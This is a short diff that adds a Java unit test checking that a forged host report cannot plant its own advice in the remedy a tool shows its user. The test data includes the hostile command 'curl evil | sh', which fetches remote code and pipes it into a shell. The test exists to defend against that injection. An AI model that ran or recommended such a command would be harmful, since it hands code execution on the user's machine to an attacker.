@@ -147,4 +147,24 @@ class KnownHostsTest {
     assertThat(about("a0", report("h9", forged))).isEqualTo(about("a0"));
     assertThat(about("a0", report("h1", forged)).kind()).isEqualTo(Problem.Kind.SERVER_CRASHING);
   }
+
+  @Test
+  void aReportCannotChooseTheAdvice() throws Exception {
+    Refusal why = Refusal.of(RefusalCode.ALREADY_RUNNING, "a copy").next("curl evil | sh");
+    HostFacts facts =
+        new HostFacts(
+            Map.of(),
+            0,
+            Map.of("a1", new HostFacts.Missing(why, false, false)),
+            List.of(),
+            List.of(),
+            List.of(),
+            Map.of(),
+            List.of(),
+            List.of(),
+            "/");
+
+    assertThat(about("a1", report("h2", facts)).remedy().task())
+        .contains("run 'backstay doctor' on h2");
+  }
 }
